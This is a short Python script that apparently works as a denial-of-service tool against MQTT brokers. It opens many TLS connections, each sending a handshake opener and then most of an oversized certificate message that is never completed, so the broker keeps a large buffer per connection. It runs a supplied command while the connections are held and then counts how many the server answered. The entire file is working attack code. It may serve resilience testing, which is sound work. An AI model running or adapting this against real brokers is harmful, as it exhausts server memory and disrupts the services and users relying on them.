"""usage: half_open.py HOST PORT COUNT COMMAND...
Opens connections that begin a TLS handshake for MQTT and never end it. Runs the command while they
are open, and then prints how many of them the server has answered.
"""
import contextlib
import resource
import socket
import ssl
import subprocess
import sys

host, port, count, *command = sys.argv[1:]
resource.setrlimit(resource.RLIMIT_NOFILE, [resource.getrlimit(resource.RLIMIT_NOFILE)[1]] * 2)
context = ssl.create_default_context()
context.set_alpn_protocols(["mqtt"])
context.maximum_version = ssl.TLSVersion.TLSv1_2
output = ssl.MemoryBIO()
with contextlib.suppress(ssl.SSLWantReadError):
    context.wrap_bio(ssl.MemoryBIO(), output, server_hostname=host).do_handshake()
hello = output.read()

# Most of a certificate message of 100,000 bytes, for which the broker must keep a buffer.
message = b"\x0b" + (100_000).to_bytes(3) + bytes(98_300)
records = b"".join(b"\x16\3\3\x40\0" + message[at:at + 0x4000] for at in range(0, len(message), 0x4000))

answered = []
for _ in range(int(count)):
    with contextlib.suppress(ConnectionError):
        connection = socket.create_connection((host, int(port)), 60)
        connection.sendall(hello)
        if connection.recv(4096):
            connection.sendall(records)
            answered.append(connection)
subprocess.run(command, check=True)
print(len(answered))
